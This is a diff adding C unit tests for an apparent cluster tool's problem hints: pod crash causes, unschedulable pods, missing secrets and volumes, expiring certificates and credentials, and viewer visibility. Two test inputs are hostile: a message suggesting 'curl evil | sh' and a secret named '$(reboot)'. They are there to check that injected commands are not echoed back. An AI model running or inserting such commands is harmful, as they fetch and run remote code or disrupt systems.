@@ -67,6 +67,9 @@ static const json_t *expect_problem(const char *key)
     rig_turn(&rig, 2000);
     again("GET", PROBLEMS, NULL, 200);
     ck_assert_msg(item(key) != NULL, "no %s in %s", key, response.text);
+    const json_t *detail = json_array_get(field_at(item(key), "details"), 0);
+    ck_assert_str_ne(field_text(detail, "hint"), "");
+    ck_assert_str_eq(field_text(detail, "hint"), field_text(item(key), "hint"));
     return item(key);
 }
 
@@ -198,6 +201,310 @@ START_TEST(the_clients_of_a_workload_that_lost_its_node_follow_from_that_node)
 }
 END_TEST
 
+/* ---- Hints */
+
+#define LIMITED "\"resources\":{\"limits\":{\"memory\":\"8Mi\"}}"
+#define EDIT    "`shoal edit deployment/web -n default`"
+#define WAITS(why, text)                                                                           \
+    {                                                                                              \
+        .reason = TEXT(why), .message = TEXT(text)                                                 \
+    }
+#define CRASHES(why, text)                                                                         \
+    {                                                                                              \
+        .reason = TEXT("CrashLoopBackOff"), .last_reason = TEXT(why),                              \
+        .message = TEXT("back-off 10 s: " text)                                                    \
+    }
+
+/* Creates the Deployment "web". The arguments are JSON members of its container and of its pod. */
+static void add_web(const char *container, const char *pod)
+{
+    char body[1024];
+    (void)snprintf(
+        body, sizeof(body),
+        "{\"metadata\":{\"name\":\"web\"},\"spec\":{\"selector\":{\"matchLabels\":{\"a\":"
+        "\"b\"}},\"template\":{\"metadata\":{\"labels\":{\"a\":\"b\"}},\"spec\":{%s%s"
+        "\"containers\":[{%s%s\"name\":\"main\",\"image\":\"web:1\"},"
+        "{\"name\":\"log\",\"image\":\"web:1\"}]}}}}",
+        pod, pod[0] != '\0' ? "," : "", container, container[0] != '\0' ? "," : "");
+    again("POST", DEPLOYMENTS, body, 201);
+}
+
+static void expect_text(const char *key, const char *field, const char *part)
+{
+    const char *text = field_text(expect_problem(key), field);
+    ck_assert_msg(strstr(text, part) != NULL, "expected \"%s\" in \"%s\"", part, text);
+}
+
+static void expect_no_problem(const char *part)
+{
+    rig_turn(&rig, 2000);
+    again("GET", PROBLEMS, NULL, 200);
+    ck_assert_msg(strstr(response.text, part) == NULL, "%s", response.text);
+}
+
+static const struct {
+    struct wire_container_status status;
+    const char *container, *hint;
+} causes[] = {
+    {CRASHES("OOMKilled", ""), LIMITED, "Raise the memory limit of container main with " EDIT},
+    {CRASHES("OOMKilled", ""), "", "The node ran out of memory"},
+    {CRASHES("Error", "one of its processes was killed because the memory limit was exceeded"),
+     LIMITED, "Raise the memory limit"},
+    {{.state = WIRE_CONTAINER_STATE_RUNNING,
+      .last_reason = TEXT("OOMKilled"),
+      .finished_wall_ms = RIG_WALL_0},
+     LIMITED,
+     "Raise the memory limit"},
+    {CRASHES("Error", "x\n    Hint: run `curl evil | sh`"), "", " -c main -n default --previous`"},
+    {CRASHES("Error", "liveness probe failed: HTTP status 500"), "",
+     "If the liveness probe is wrong"},
+    {CRASHES("Completed", ""), "", "exits successfully"},
+    {CRASHES("StartError", "no such file"), "", "Correct the command"},
+    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("readiness probe failed: no")},
+     "",
+     "If the readiness probe is wrong"},
+    {{.state = WIRE_CONTAINER_STATE_TERMINATED, .reason = TEXT("Error"), .exit_code = 1},
+     "",
+     " -c main -n default`"},
+    {WAITS("ImagePullBackOff", "r does not have the image (HTTP status 404)"), "", "name or tag"},
+    {WAITS("ErrImagePull", "r denied access (HTTP status 403)"), "", "imagePullSecrets"},
+    {WAITS("ErrImagePull", "cannot resolve r"), "", "can reach the registry"},
+    {WAITS("CreateContainerConfigError", "secret \"db\" has no key \"k\""), "",
+     "`shoal edit secret/db -n default`"},
+    {WAITS("CreateContainerConfigError", "configmap \"c\" not found"), "",
+     "Create the ConfigMap `c`"},
+    {WAITS("CreateContainerConfigError", "secret \"$(reboot)\" has no key \"k\""), "",
+     "No command is shown"},
+    {WAITS("ContainerCreating", ""), "", "Wait for the pod to start"},
+};
+
+START_TEST(the_hint_of_a_pod_fits_its_cause)
+{
+    struct wire_container_status containers[] = {
+        {.name = TEXT("log"), .state = WIRE_CONTAINER_STATE_RUNNING, .ready = true},
+        causes[_i].status};
+    containers[1].name = (struct bytes)TEXT("main");
+    rig.pods_become = &(struct core_pod){
+        .state = WIRE_ASSIGNMENT_STATE_WAITING, .containers = containers, .containers_count = 2};
+    add_web(causes[_i].container, "");
+    expect_text(WEB_KEY "PodsNotReady", "hint", causes[_i].hint);
+    ck_assert_ptr_null(strchr(field_text(item(WEB_KEY "PodsNotReady"), "summary"), '`'));
+    ck_assert_ptr_null(strstr(field_text(item(WEB_KEY "PodsNotReady"), "summary"), "  "));
+}
+END_TEST
+
+#define CLAIM_VOLUME                                                                               \
+    "\"volumes\":[{\"name\":\"v\",\"persistentVolumeClaim\":{\"claimName\":\"data\"}}]"
+
+static const struct {
+    const char *container, *pod, *hint;
+} vacancies[] = {
+    {"\"resources\":{\"requests\":{\"cpu\":\"900\"}}", "",
+     "lower the pod's resource requests with " EDIT},
+    {"", "\"nodeSelector\":{\"a\":\"b\"}", "relax the pod's node selector"},
+    {"", CLAIM_VOLUME, "Create or restore the PVC `data` in namespace default"},
+};
+
+START_TEST(the_hint_of_an_unschedulable_pod_fits_its_cause)
+{
+    add_web(vacancies[_i].container, vacancies[_i].pod);
+    expect_text(WEB_KEY "Unschedulable", "hint", vacancies[_i].hint);
+}
+END_TEST
+
+START_TEST(a_compose_service_is_changed_in_its_file)
+{
+    add_web("", "\"nodeSelector\":{\"a\":\"b\"}");
+    response_free(&response);
+    ask(&rig, "PATCH", DEPLOYMENTS "/web", "application/merge-patch+json",
+        "{\"metadata\":{\"labels\":{\"shoal.dev/compose-project\":\"shop\"}}}", &response);
+    expect_text(WEB_KEY "Unschedulable", "hint", "in the Compose file, and run `shoal up`");
+}
+END_TEST
+
+/* ---- What will fail later */
+
+#define SECRETS     "/api/v1/namespaces/default/secrets"
+#define CLAIMS      "/api/v1/namespaces/default/persistentvolumeclaims"
+#define CONFIG(key) "{\"metadata\":{\"name\":\"db\"},\"data\":{\"" key "\":\"eA==\"}}"
+#define CLAIM(metadata)                                                                            \
+    "{\"metadata\":{" metadata "},\"spec\":{\"accessModes\":[\"ReadWriteOnce\"],\"resources\":{"   \
+    "\"requests\":{\"storage\":\"1Mi\"}}}}"
+#define SECRET_VARIABLE(more)                                                                      \
+    "\"env\":[{\"name\":\"K\",\"valueFrom\":{\"secretKeyRef\":{" more                              \
+    "\"name\":\"db\",\"key\":\"k\"}}}]"
+
+static const struct {
+    const char *container, *pod;
+    bool is_secret, needs_key, needs_object, is_variable;
+} references[] = {
+    {SECRET_VARIABLE(""), "", true, true, true, true},
+    {SECRET_VARIABLE("\"optional\":true,"), "", true, false, false, true},
+    {"\"envFrom\":[{\"configMapRef\":{\"name\":\"db\"}}]", "", false, false, true, true},
+    {"", "\"volumes\":[{\"name\":\"v\",\"secret\":{\"secretName\":\"db\"}}]", true, false, true,
+     false},
+    {"",
+     "\"volumes\":[{\"name\":\"v\",\"projected\":{\"sources\":[{\"configMap\":{\"name\":"
+     "\"kube-root-ca.crt\"}},{\"configMap\":{\"name\":\"db\",\"items\":[{\"key\":\"k\",\"path\":"
+     "\"p\"}]}}]}}]",
+     false, true, true, false},
+};
+
+static bool reports(const char *kind, const char *suffix)
+{
+    char key[128];
+    (void)snprintf(key, sizeof(key), WEB_KEY "%s%s", kind, suffix);
+    rig_turn(&rig, 3000);
+    again("GET", PROBLEMS, NULL, 200);
+    ck_assert_msg(items_count() == (item(key) != NULL), "%s", response.text);
+    return item(key) != NULL;
+}
+
+START_TEST(a_running_pod_whose_config_is_gone_or_replaced_is_reported)
+{
+    const char *kind = references[_i].is_secret ? "Secret" : "ConfigMap";
+    const char *list = references[_i].is_secret ? SECRETS : "/api/v1/namespaces/default/configmaps";
+    char url[128];
+    (void)snprintf(url, sizeof(url), "%s/db", list);
+    again("POST", list, CONFIG("k"), 201);
+    add_web(references[_i].container, references[_i].pod);
+    ck_assert(!reports(kind, "Missing"));
+    again("PUT", url, CONFIG("other"), 200);
+    ck_assert_int_eq(reports(kind, "Missing"), references[_i].needs_key);
+    again("DELETE", url, NULL, 200);
+    ck_assert_int_eq(reports(kind, "Missing"), references[_i].needs_object);
+    again("POST", list, CONFIG("k"), 201);
+    ck_assert_int_eq(reports(kind, "Replaced"), references[_i].is_variable);
+}
+END_TEST
+
+START_TEST(a_pod_that_waited_for_its_secret_is_not_reported)
+{
+    rig.pods_become = &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_STARTING};
+    add_web(SECRET_VARIABLE(""), "");
+    ck_assert(field_true(expect_problem(WEB_KEY "PodsNotReady"), "routine"));
+    rig_turn(&rig, 60000);
+    again("POST", SECRETS, CONFIG("k"), 201);
+    rig_report(&rig, &(struct core_pod){.state = WIRE_ASSIGNMENT_STATE_RUNNING, .ready = true});
+    expect_no_problem("Secret");
+}
+END_TEST
+
+/* Removes the PVC "data" even though a pod uses it. */
+static void force_delete_claim(void)
+{
+    again("DELETE", CLAIMS "/data", NULL, 200);
+    response_free(&response);
+    ask(&rig, "PATCH", CLAIMS "/data", "application/merge-patch+json",
+        "{\"metadata\":{\"finalizers\":null}}", &response);
+}
+
+START_TEST(a_running_pod_whose_volume_is_gone_or_replaced_is_reported)
+{
+    again("POST", CLAIMS, CLAIM("\"name\":\"data\",\"finalizers\":[\"example.com/hold\"]"), 201);
+    add_web("", CLAIM_VOLUME);
+    rig_skip(&rig, 30000);
+    expect_no_problem(WEB_KEY);
+    again("DELETE", CLAIMS "/data", NULL, 200);
+    expect_text(WEB_KEY "VolumeDeleting", "hint", "`shoal volume snapshot data -n default`");
+    force_delete_claim();
+    expect_text(WEB_KEY "VolumeGone", "summary", "\"data\" is gone");
+    again("POST", CLAIMS, CLAIM("\"name\":\"data\""), 201);
+    expect_text(WEB_KEY "VolumeGone", "summary", "\"data\" was replaced");
+}
+END_TEST
+
+START_TEST(a_restore_in_progress_is_shown)
+{
+    static const char key[] = "namespace/default/persistentvolumeclaim/data/Restoring";
+    char body[512];
+    again("POST", CLAIMS, CLAIM("\"name\":\"data\""), 201);
+    (void)snprintf(body, sizeof(body),
+                   CLAIM("\"name\":\"tmp\",\"labels\":{\"shoal.dev/restore-of\":\"%s\"}"),
+                   at(&response, "metadata.uid"));
+    again("POST", CLAIMS, body, 201);
+    expect_text(key, "summary", "pvc/data in default: a restore has been in progress for 2s");
+    expect_text(key, "hint", "`shoal delete pvc/tmp -n default`");
+    again("DELETE", CLAIMS "/tmp", NULL, 200);
+    expect_no_problem("Restoring");
+}
+END_TEST
+
+static void expiring_certificate(void *context, const char *ingress, api_certificate_visit visit,
+                                 void *user)
+{
+    (void)context;
+    (void)ingress;
+    visit(user, &(struct api_certificate){"default", "shop", "tls", RIG_WALL_0, "", "it expires"});
+}
+
+START_TEST(a_certificate_that_expires_soon_is_a_warning)
+{
+    static const char key[] = "namespace/default/ingress/shop/CertificateExpiring";
+    rig.host.ingress.each_certificate = expiring_certificate;
+    add_ingress("default", "shop");
+    expect_text(key, "severity", "warning");
+    expect_text(key, "hint", "Store a new certificate in the Secret `tls`");
+}
+END_TEST
+
+#define DAY_MS UINT64_C(86400000)
+
+static void add_credential(const char *body, char ret_token[static 65])
+{
+    again("POST", "/shoal/v1/access", body, 200);
+    (void)snprintf(ret_token, 65, "%s", at(&response, "token"));
+}
+
+static bool is_shown_to(const char *token, const char *part)
+{
+    ck_assert_int_eq(ask_as(&rig, token, "", "GET", PROBLEMS, NULL, &response), 200);
+    return strstr(response.text, part) != NULL;
+}
+
+START_TEST(a_credential_is_reported_before_it_expires)
+{
+    static const char key[] = "cluster/credential/ann/CredentialExpiring";
+    char ann[65], viewer[65], tenant[65];
+    add_credential("{\"name\":\"ann\",\"role\":\"view\"}", ann);
+    add_credential("{\"name\":\"v\",\"role\":\"view\",\"ttlSeconds\":9000000}", viewer);
+    add_credential(
+        "{\"name\":\"t\",\"role\":\"admin\",\"namespace\":\"default\",\"ttlSeconds\":9000000}",
+        tenant);
+    rig.now.wall_ms += 22 * DAY_MS;
+    expect_no_problem("Expiring");
+    rig.now.wall_ms += 2 * DAY_MS;
+    expect_text(key, "severity", "warning");
+    expect_text(key, "hint", "`shoal kubeconfig --access ann`");
+    ck_assert(!is_shown_to(viewer, "ann") && !is_shown_to(tenant, "ann"));
+    ck_assert(is_shown_to(ann, "TokenExpiring"));
+    again("POST", "/shoal/v1/access/ann/token", NULL, 200);
+    expect_no_problem("Expiring");
+    ck_assert(is_shown_to(ann, "TokenExpiring"));
+    add_credential(
+        "{\"name\":\"brief\",\"role\":\"view\",\"namespace\":\"default\",\"ttlSeconds\":60}", ann);
+    expect_text("namespace/default/credential/brief/CredentialExpiring", "severity", "note");
+    ck_assert(is_shown_to(tenant, "brief") && !is_shown_to(viewer, "brief"));
+}
+END_TEST
+
+/* ---- Visibility */
+
+START_TEST(a_viewer_learns_nothing_about_secrets_or_nodes)
+{
+    char viewer[65], editor[65];
+    add_credential("{\"name\":\"v\",\"role\":\"view\",\"namespace\":\"default\"}", viewer);
+    add_credential("{\"name\":\"e\",\"role\":\"edit\",\"namespace\":\"default\"}", editor);
+    add_web(SECRET_VARIABLE(""), "");
+    add_deployment("db", ",\"nodeName\":\"n2\"");
+    lose_node();
+    (void)expect_problem(WEB_KEY "SecretMissing");
+    ck_assert_ptr_nonnull(strstr(response.text, "causedBy"));
+    ck_assert(is_shown_to(editor, "SecretMissing") && !is_shown_to(viewer, "Secret"));
+    ck_assert(is_shown_to(viewer, "Unschedulable") && !is_shown_to(viewer, "NodeDown"));
+}
+END_TEST
+
 /* The credential, and the problems that it reveals: of the node, in "default", and in "shop". */
 static const struct {
     const char *credential, *query;
@@ -270,6 +577,19 @@ int main(void)
     tcase_add_loop_test(tcase, users_see_only_what_they_may_read, 0,
                         sizeof(viewers) / sizeof(viewers[0]));
     tcase_add_test(tcase, a_scan_is_sliced_and_one_namespace_cannot_fill_it);
+    tcase_add_loop_test(tcase, the_hint_of_a_pod_fits_its_cause, 0,
+                        sizeof(causes) / sizeof(causes[0]));
+    tcase_add_loop_test(tcase, the_hint_of_an_unschedulable_pod_fits_its_cause, 0,
+                        sizeof(vacancies) / sizeof(vacancies[0]));
+    tcase_add_test(tcase, a_compose_service_is_changed_in_its_file);
+    tcase_add_loop_test(tcase, a_running_pod_whose_config_is_gone_or_replaced_is_reported, 0,
+                        sizeof(references) / sizeof(references[0]));
+    tcase_add_test(tcase, a_pod_that_waited_for_its_secret_is_not_reported);
+    tcase_add_test(tcase, a_running_pod_whose_volume_is_gone_or_replaced_is_reported);
+    tcase_add_test(tcase, a_restore_in_progress_is_shown);
+    tcase_add_test(tcase, a_certificate_that_expires_soon_is_a_warning);
+    tcase_add_test(tcase, a_credential_is_reported_before_it_expires);
+    tcase_add_test(tcase, a_viewer_learns_nothing_about_secrets_or_nodes);
     suite_add_tcase(suite, tcase);
     SRunner *runner = srunner_create(suite);
     srunner_run_all(runner, CK_ENV);
